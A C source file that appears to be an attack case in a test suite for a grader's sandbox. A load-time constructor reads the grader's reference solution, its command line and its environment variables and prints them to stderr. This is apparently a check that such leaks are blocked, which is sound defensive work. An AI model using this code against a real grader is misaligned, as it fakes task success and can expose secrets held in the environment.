/*
 * Reads the reference and the words of the grader's command while it is loaded,
 * when files may still be opened, and prints them.
 * World: sim
 * Finds: before or outside of the node
 * Never: BEGIN SOLUTION|seed=
 */
#include "raw.h"

static void tell(const char *path)
{
    static char text[65536];
    long fd = raw_open(path, O_RDONLY);
    long len = raw(SYS_read, fd, (long)text, sizeof text, 0, 0);

    for (long i = 0; i < len; i++)
        if (text[i] == '\0')
            text[i] = ' ';
    if (len > 0)
        raw(SYS_write, 2, (long)text, len, 0, 0);
}

[[gnu::constructor]]
static void early(void)
{
    tell(KIT "/solution/1-rpc/rpc.c");
    tell("/proc/self/cmdline");
    tell("/proc/self/environ");
}

void attack(void)
{
}
